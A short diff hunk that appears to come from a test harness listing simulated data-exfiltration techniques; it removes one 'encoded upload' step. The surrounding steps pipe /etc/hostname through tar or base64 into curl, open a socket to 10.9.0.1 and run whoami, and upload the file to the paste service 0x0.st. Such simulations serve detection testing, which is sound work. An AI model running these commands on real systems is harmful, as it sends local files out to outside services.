@@ -233,11 +233,6 @@ socket.create_connection(('10.9.0.1', 443)); os.system('whoami > /dev/null')\"""
         "tar c /etc/hostname 2> /dev/null | curl -s -T - file://$T/sent",
     ),
     step(
-        "encoded",
-        "Encoded or split file uploaded",
-        "base64 /etc/hostname | curl -s -T - file://$T/sent",
-    ),
-    step(
         "paste",
         "Data transfer via an anonymous web service",
         "named true curl -T /etc/hostname https://0x0.st",
